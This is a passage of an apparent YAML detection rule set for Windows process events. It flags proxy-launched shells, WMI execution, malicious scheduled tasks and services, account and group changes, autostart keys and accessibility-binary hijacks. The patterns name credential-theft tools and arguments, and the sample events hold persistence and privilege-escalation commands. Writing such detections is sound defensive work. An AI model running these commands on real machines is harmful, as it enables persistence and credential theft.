      process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe",
      "*\\regsvr32.exe", "*\\certutil.exe", "*\\bitsadmin.exe", "*\\wmic.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\hh.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\notepad.exe", "ParentProcessName":"C:\\Windows\\System32\\cmd.exe"}
        alarms: []

  - id: win-proxy-starts-shell
    version: 1
    title: Script host or signed proxy started a shell
    description: >-
      Code that runs inside mshta, regsvr32, a script host or a similar program went on to start another interpreter. Read the command
      lines of both, and examine the script or library that they name.
    severity: medium
    attack: [T1218, T1059]
    where: >-
      event.action == process_started and (process.parent.executable like ("*\\mshta.exe", "*\\regsvr32.exe", "*\\cmstp.exe",
      "*\\msxsl.exe", "*\\installutil.exe", "*\\regasm.exe", "*\\regsvcs.exe", "*\\odbcconf.exe", "*\\wmic.exe") and process.executable
      like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe", "*\\certutil.exe", "*\\bitsadmin.exe", "*\\schtasks.exe") or process.parent.executable like ("*\\wscript.exe",
      "*\\cscript.exe", "*\\rundll32.exe") and process.executable like ("*\\powershell.exe", "*\\pwsh.exe", "*\\mshta.exe",
      "*\\regsvr32.exe", "*\\certutil.exe", "*\\bitsadmin.exe") or process.parent.executable like "*\\rundll32.exe" and process.executable
      like ("*\\cmd.exe", "*\\wscript.exe", "*\\cscript.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\powershell.exe", "ParentProcessName":"C:\\Windows\\System32\\mshta.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\conhost.exe", "ParentProcessName":"C:\\Windows\\System32\\cscript.exe"}
        alarms: []

  - id: win-wmi-starts-shell
    version: 1
    title: WMI started a program
    description: >-
      A command was run through WMI, often from another computer. Look for a network logon of this account just before, and add an
      exception if it is your management software.
    severity: medium
    attack: [T1047, T1021.003]
    where: >-
      event.action == process_started and process.parent.executable like "*\\wmiprvse.exe" and not process.executable like
      ("*\\werfault.exe", "*\\dismhost.exe", "*\\wmiprvse.exe", "*\\wmiadap.exe", "*\\conhost.exe", "*\\mofcomp.exe", "*\\msiexec.exe",
      "*\\csc.exe") and not process.executable like "*:\\Program Files*" and not process.command_line like "*\\Windows\\CCM\\\\*"
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c hostname",
            "ParentProcessName":"C:\\Windows\\System32\\wmiprvse.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\werfault.exe", "CommandLine":"werfault",
            "ParentProcessName":"C:\\Windows\\System32\\wmiprvse.exe"}
        alarms: []

  - id: win-wmi-process-created
    version: 1
    title: Process created through WMI
    description: >-
      Starting a program through WMI hides its real parent and also works on other computers. Check the program and the target.
    severity: medium
    attack: [T1047]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*process call create*",
      "*process* call  create*", "*Invoke-WmiMethod*Win32_Process*Create*", "*Invoke-CimMethod*Win32_Process*Create*",
      "*wmiclass]*Win32_Process*.Create(*") )
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic process call create notepad"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic process list brief"}
        alarms: []

  - id: win-script-from-download
    version: 1
    title: Script run from a download or temporary folder
    description: >-
      Windows Script Host ran a file from a place where attachments and downloads land, or with a forced engine. Read the script, and ask
      the user where it came from.
    severity: medium
    attack: [T1059.005, T1059.007, T1204.002]
    where: >-
      event.action == process_started and (process.executable like ("*\\wscript.exe", "*\\cscript.exe") or labels.original_file_name like
      ("wscript.exe", "cscript.exe")) and process.command_line like ("*\\Users\\Public\\\\*", "*\\Temp\\\\*", "*\\AppData\\\\*",
      "*\\PerfLogs\\\\*", "*\\Downloads\\\\*", "*$Recycle.Bin*", "*%temp%*", "*%tmp%*", "*%appdata%*", "*%public%*", "*\\Desktop\\\\*",
      "*\\INetCache\\\\*", "*.zip\\\\*", "*/e:jscript*", "*/e:vbscript*", "*.jse*", "*.vbe*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wscript.exe", "CommandLine":"wscript C:\\Users\\ann\\Downloads\\invoice.js"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cscript.exe", "CommandLine":"cscript C:\\Windows\\System32\\slmgr.vbs /dlv"}
        alarms: []

  - id: win-program-in-odd-folder
    version: 1
    title: Program started from a folder that holds no programs
    description: >-
      Intruders keep their tools in folders that anyone can write to and nobody looks at. Check the signature and the origin of the file.
    severity: medium
    attack: [T1036.005, T1204.002]
    where: >-
      event.action == process_started and process.executable like ("*:\\Users\\Public\\\\*", "*:\\Users\\Default\\\\*",
      "*:\\PerfLogs\\\\*", "*\\$Recycle.Bin\\\\*", "*:\\Windows\\Tasks\\\\*", "*:\\Windows\\Fonts\\\\*", "*:\\Windows\\Debug\\\\*",
      "*:\\Windows\\Help\\\\*", "*:\\Windows\\Tracing\\\\*", "*:\\Windows\\addins\\\\*", "*:\\Windows\\Media\\\\*",
      "*\\System32\\Tasks\\\\*", "*\\spool\\drivers\\color\\\\*", "*\\System Volume Information\\\\*", "*\\config\\systemprofile\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Users\\Public\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Program Files\\App\\a.exe"}
        alarms: []

  - id: win-service-starts-shell
    version: 1
    title: Shell started as a service
    description: >-
      The service control manager started a command interpreter, which is how remote execution tools run commands as SYSTEM. Find the
      service, and the network logon that created it.
    severity: high
    attack: [T1569.002, T1543.003, T1021.002]
    where: >-
      event.action == process_started and process.parent.executable like "*\\services.exe" and (process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\mshta.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\regsvr32.exe", "*\\rundll32.exe") or
      labels.original_file_name like ("cmd.exe", "powershell.exe", "pwsh.exe", "mshta.exe", "wscript.exe", "cscript.exe", "regsvr32.exe",
      "rundll32.exe")) and not process.command_line like "*\\Program Files*"
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c hostname",
            "ParentProcessName":"C:\\Windows\\System32\\services.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\svchost.exe", "CommandLine":"svchost -k netsvcs",
            "ParentProcessName":"C:\\Windows\\System32\\services.exe"}
        alarms: []

  - id: win-task-starts-script
    version: 1
    title: Scheduled task ran a script from a writable folder
    description: >-
      The task scheduler started an interpreter or program from a folder that users can write to. Find the task and who created it.
    severity: low
    attack: [T1053.005]
    where: >-
      event.action == process_started and (process.parent.executable like "*\\taskeng.exe" or labels.parent_command_line like
      "*-s Schedule*") and (process.executable like ("*\\mshta.exe", "*\\regsvr32.exe") or process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe") and process.command_line
      like ("*\\Users\\Public\\\\*", "*\\Temp\\\\*", "*\\AppData\\\\*", "*\\PerfLogs\\\\*", "*\\Downloads\\\\*", "*$Recycle.Bin*",
      "*%temp%*", "*%tmp%*", "*%appdata%*", "*%public%*", "*http*", "* -enc*", "*\\Windows\\Tasks\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wscript.exe", "CommandLine":"wscript C:\\Users\\Public\\a.vbs",
            "ParentProcessName":"C:\\Windows\\System32\\taskeng.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c C:\\Scripts\\backup.cmd",
            "ParentProcessName":"C:\\Windows\\System32\\taskeng.exe"}
        alarms: []

  - id: win-indirect-execution
    version: 1
    title: Command run through another Windows program
    description: >-
      A signed program such as forfiles, pcalua or conhost launched a command, which hides its origin and bypasses simple allow lists.
      Check the command that was passed on.
    severity: medium
    attack: [T1202, T1218]
    where: >-
      event.action == process_started and ((process.executable like "*\\pcalua.exe" or labels.original_file_name like "pcalua.exe") and
      process.command_line like "* -a *" or (process.executable like "*\\forfiles.exe" or labels.original_file_name like "forfiles.exe")
      and process.command_line like ("* /c *", "* -c *") and process.command_line like ("*.exe*", "*powershell*") and not
      process.command_line like "* del *" or (process.executable like "*\\conhost.exe" or labels.original_file_name like "conhost.exe")
      and process.command_line like ("*--headless *cmd*", "*--headless *powershell*", "*..\\\\*", "*../*") or (process.executable like
      "*\\scriptrunner.exe" or labels.original_file_name like "scriptrunner.exe") and process.command_line like "*-appvscript*" or
      (process.executable like "*\\wlrmdr.exe" or labels.original_file_name like "wlrmdr.exe") and process.command_line like "* -u *" or
      process.command_line like ("*SyncAppvPublishingServer*;*", "*ProxyCommand=*cmd*", "*ProxyCommand=*powershell*",
      "*explorer*/root,*.exe*", "*pubprn*script:*") or (process.executable like "*\\ftp.exe" or labels.original_file_name like "ftp.exe")
      and process.command_line like "* -s:*" or process.parent.executable like "*\\ftp.exe" and process.executable like "*\\cmd.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\pcalua.exe", "CommandLine":"pcalua -a notepad.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\forfiles.exe", "CommandLine":"forfiles /p C:\\Logs /d -30 /c \"cmd /c del @file\""}
        alarms: []

  - id: win-attack-tool
    version: 1
    title: Command line of a known attack tool
    description: >-
      The name or arguments belong to a tool that steals credentials or tickets. Unless a penetration test is under way, isolate the
      computer and reset the accounts that were used on it.
    severity: high
    attack: [T1588.002, T1003, T1558]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*privilege::debug*", "*kerberos::*",
      "*crypto::capi*", "*crypto::cng*", "*crypto::certificates*", "*dpapi::*", "*token::elevate*", "*vault::*", "*misc::memssp*",
      "*misc::skeleton*", "* asktgt *", "* asktgs *", "* kerberoast*", "* asreproast*", "* tgtdeleg*", "*/impersonateuser:*",
      "* ptt /ticket:*") and event.action == process_started or (process.executable like ("*\\mimikatz.exe", "*\\rubeus.exe",
      "*\\safetykatz.exe", "*\\lazagne.exe", "*\\sharpdpapi.exe", "*\\kekeo.exe", "*\\pwdump*.exe", "*\\gsecdump.exe", "*\\nanodump*.exe",
      "*\\secretsdump.exe", "*\\pypykatz.exe", "*\\wce.exe") or labels.original_file_name like ("mimikatz.exe", "rubeus.exe",
      "safetykatz.exe", "lazagne.exe", "sharpdpapi.exe", "kekeo.exe", "pwdump*.exe", "gsecdump.exe", "nanodump*.exe", "secretsdump.exe",
      "pypykatz.exe", "wce.exe")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\a.exe", "CommandLine":"a.exe asktgt /user:bob"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\klist.exe", "CommandLine":"klist tgt"}
        alarms: []

  # Persistence

  - id: win-account-added-by-command
    version: 1
    title: Account created from the command line
    description: >-
      Intruders add an account to come back later. Confirm it with the administrator, and check which groups it joins.
    severity: medium
    attack: [T1136.001, T1136.002]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like "* user* /add*" or process.command_line like
      ("*net user * /add*", "*New-LocalUser *", "*(New-LocalUser)*", "*New-ADUser *", "*(New-ADUser)*", "*dsadd* user *",
      "*WinNT://*.Create(?user*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user eve * /add"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"New-LocalUser -Name eve -NoPassword"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user eve"}
        alarms: []

  - id: win-group-joined-by-command
    version: 1
    title: Account added to a privileged group from the command line
    description: >-
      The account gains administrator or remote access rights. Confirm the change, and remove the member if nobody asked for it.
    severity: medium
    attack: [T1098.007]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like "*group* /add*" or process.command_line like
      ("*net localgroup * /add*", "*net group * /add*", "*Add-LocalGroupMember *", "*Add-LocalGroupMember)*", "*Add-ADGroupMember *",
      "*Add-ADGroupMember)*", "*Add-DomainGroupMember*", "*dsmod* group *-addmbr*")) and process.command_line like ("*admin*",
      "*Remote Desktop*", "*Remote Management*", "*Operators*", "*S-1-5-32-5*", "*Policy Creator*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net localgroup Administrators eve /add"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net localgroup Staff eve /add"}
        alarms: []

  - id: win-account-revived-by-command
    version: 1
    title: Account enabled, weakened or given a password from the command line
    description: >-
      An account such as Guest was enabled, its protection was reduced, or its password was set. Confirm the change, and review the logons
      of the account.
    severity: medium
    attack: [T1098, T1078.003]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* user* /active:y*",
      "* user* /expires:never*", "* accounts* /maxpwage:unlimited*") or (process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line matches "(?i) user +[a-z0-9_.$-]+ +[^ /]" and not
      process.command_line like "* /add*" or process.command_line like ("*Set-ADAccountPassword *-Reset*", "*Set-LocalUser *-Password*",
      "*Enable-LocalUser *", "*Enable-LocalUser)*", "*useraccount*set passwordexpires=false*",
      "*Set-ADAccountControl*DoesNotRequirePreAuth*", "*Set-ADAccountControl*PasswordNotRequired*",
      "*Set-ADAccountControl*AllowReversible*", "*Set-ADAccountControl*TrustedForDelegation*", "*Set-ADAccountControl*TrustedToAuth*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user guest /active:yes"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user bob Example-1"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user guest /active:no"}
        alarms: []

  - id: win-spn-added
    version: 1
    title: Service principal name added to an account
    description: >-
      Anyone in the domain can request a ticket for an account with a service principal name and guess its password offline. Check that
      the account really runs this service.
    severity: medium
    attack: [T1098, T1558.003]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\setspn.exe" or
      labels.original_file_name like "setspn.exe") and process.command_line like ("* /a *", "* -a *", "* /s *", "* -s *", "* /u *",
      "* -u *") or process.command_line like ("*Set-ADUser*ServicePrincipalName*", "*Set-ADComputer*ServicePrincipalName*",
      "*Set-DomainObject*serviceprincipalname*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\setspn.exe", "CommandLine":"setspn -s http/web-1 bob"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\setspn.exe", "CommandLine":"setspn -l bob"}
        alarms: []

  - id: win-task-created-by-command
    version: 1
    title: Scheduled task created or changed from the command line
    description: >-
      Tasks start programs again after a reboot, or with higher rights. Installers create them too, so check the program that the task
      runs.
    severity: low
    attack: [T1053.005, T1053.002]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\schtasks.exe" or
      labels.original_file_name like "schtasks.exe") and process.command_line like ("* /create*", "* -create*", "* /change* /tr *",
      "* -change* -tr *") or (process.executable like "*\\at.exe" or labels.original_file_name like "at.exe") and process.command_line
      like "*:*" or process.command_line like ("*schtasks /create*", "*Register-ScheduledTask *", "*(Register-ScheduledTask)*",
      "*New-ScheduledTaskAction -*", "*.RegisterTaskDefinition(*")) and not process.parent.executable like ("*:\\Program Files*",
      "*\\msiexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\schtasks.exe", "CommandLine":"schtasks /create /tn a /tr C:\\a.exe /sc onlogon"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\schtasks.exe", "CommandLine":"schtasks /query"}
        alarms: []

  - id: win-task-runs-interpreter
    version: 1
    title: Scheduled task created for a hidden script or a temporary file
    description: >-
      The new task runs encoded or downloaded code, or a file in a folder that anyone can write to. Delete the task, and examine what it
      runs.
    severity: high
    attack: [T1053.005]
    where: >-
      event.action == process_started and (process.executable like "*\\schtasks.exe" or labels.original_file_name like "schtasks.exe") and
      process.command_line like ("* /create*", "* -create*") and process.command_line like ("* /tr *\\Users\\Public\\\\*",
      "* -tr *\\Users\\Public\\\\*", "* /tr *\\Temp\\\\*", "* -tr *\\Temp\\\\*", "* /tr *mshta*", "* -tr *mshta*", "* /tr *regsvr32*",
      "* -tr *regsvr32*", "* /tr * -enc*", "* -tr * -enc*", "* /tr *hidden*", "* -tr *hidden*", "* /tr *http*", "* -tr *http*",
      "* /tr *iex*", "* -tr *iex*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\schtasks.exe",
            "CommandLine":"schtasks /create /tn a /tr C:\\Users\\Public\\a.exe /sc onstart"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\schtasks.exe",
            "CommandLine":"schtasks /create /tn a /tr C:\\Backup\\run.exe /sc daily"}
        alarms: []

  - id: win-service-created-by-command
    version: 1
    title: Service created from the command line
    description: >-
      A service runs as SYSTEM at every start. Check its program, unless software was being installed.
    severity: low
    attack: [T1543.003]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\sc.exe" or labels.original_file_name
      like "sc.exe") and process.command_line like "* create *" or process.command_line like ("*sc create *", "*sc.exe create *",
      "*New-Service *", "*(New-Service)*")) and not process.parent.executable like ("*:\\Program Files*", "*\\msiexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc create a binPath= C:\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc query a"}
        alarms: []

  - id: win-service-redirected
    version: 1
    title: Program or recovery command of a service changed
    description: >-
      An existing service was pointed to another program, which then runs with its rights. Compare the path with that on other computers.
    severity: medium
    attack: [T1543.003, T1574.011]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\sc.exe" or labels.original_file_name
      like "sc.exe") and process.command_line like ("* config *binpath*", "* failure *command*") or process.command_line like
      ("*sc config *binpath*", "*Set-Service*BinaryPathName*") or ((process.executable like "*\\reg.exe" or labels.original_file_name like
      "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like ("*reg add *", "*reg.exe add *",
      "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like ("*\\Services\\\\*ImagePath*",
      "*\\Services\\\\*ServiceDll*", "*\\Services\\\\*FailureCommand*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc config spooler binPath= C:\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc config spooler start= auto"}
        alarms: []

  - id: win-service-permissions-changed
    version: 1
    title: Permissions of a service changed
    description: >-
      A new security descriptor can hide a service, or let ordinary users control it or the service manager. Read it with sc sdshow, and
      restore the default.
    severity: medium
    attack: [T1543.003, T1574.011, T1564]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\sc.exe" or labels.original_file_name
      like "sc.exe") and process.command_line like "* sdset *" or process.command_line like ("*sc sdset *",
      "*Set-Service*SecurityDescriptorSddl*", "*Set-Acl*CurrentControlSet\\Services*", "*CurrentControlSet\\Services*Set-Acl*",
      "*subinacl*/service*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc sdset scmanager D:(A;;KA;;;WD)"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc sdshow scmanager"}
        alarms: []

  - id: win-autostart-set-by-command
    version: 1
    title: Autostart entry written from the command line
    description: >-
      A Run key, a logon setting or the Startup folder now starts a program at each logon. Check that program, and remove the entry if it
      is unknown.
    severity: medium
    attack: [T1547.001, T1547.004, T1037.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*\\CurrentVersion\\Run*", "*\\Explorer\\Run*", "*\\Winlogon*Userinit*", "*\\Winlogon*Shell*", "*UserInitMprLogonScript*",
      "*Shell Folders*Startup*", "*\\Active Setup\\\\*StubPath*", "*BootExecute*") or process.command_line like
      ("*copy*\\Programs\\Startup*", "*move*\\Programs\\Startup*", "*Copy-Item*\\Programs\\Startup*", "*>*\\Programs\\Startup*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add HKCU\\Software\\Microsoft\\Windows\\CurrentVersion\\Run /v a /d C:\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg query HKCU\\Software\\Microsoft\\Windows\\CurrentVersion\\Run"}
        alarms: []

  - id: win-load-point-set-by-command
    version: 1
    title: Debugger or system library registered from the command line
    description: >-
      Windows will load this program or library into other processes, such as LSASS, the spooler, netsh or the DNS server. Examine the
      file, and remove the setting.
    severity: medium
    attack: [T1546, T1547]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*Image File Execution Options*Debugger*", "*Image File Execution Options*GlobalFlag*", "*SilentProcessExit*", "*AppInit_DLLs*",
      "*AppCertDlls*", "*\\Lsa*Security Packages*", "*\\Lsa*Authentication Packages*", "*\\Lsa*Notification Packages*",
      "*\\Print\\Monitors*", "*\\TimeProviders\\\\*DllName*", "*SCRNSAVE.EXE*", "*\\CLSID\\\\*InprocServer32*", "*COR_PROFILER*") or
      process.command_line like ("*netsh* add helper*", "*/serverlevelplugindll*") or (process.executable like "*\\sdbinst.exe" or
      labels.original_file_name like "sdbinst.exe") and process.command_line like ("*\\Users\\Public\\\\*", "*\\Temp\\\\*",
      "*\\AppData\\\\*", "*\\PerfLogs\\\\*", "*\\Downloads\\\\*", "*$Recycle.Bin*", "*%temp%*", "*%tmp%*", "*%appdata%*", "*%public%*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh add helper C:\\a.dll"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh show helper"}
        alarms: []

  - id: win-accessibility-replaced
    version: 1
    title: Accessibility program replaced or redirected
    description: >-
      The logon screen starts these programs as SYSTEM for anyone, also over Remote Desktop. Restore the file or delete the debugger
      setting, and find who changed it.
    severity: high
    attack: [T1546.008]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*sethc.exe*", "*utilman.exe*",
      "*\\osk.exe*", "*magnify.exe*", "*narrator.exe*", "*displayswitch.exe*", "*atbroker.exe*") and process.command_line like ("*copy *",
      "*move *", "*Copy-Item*", "*takeown*", "*icacls*", "*mklink*", "* ren *", "*Debugger*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
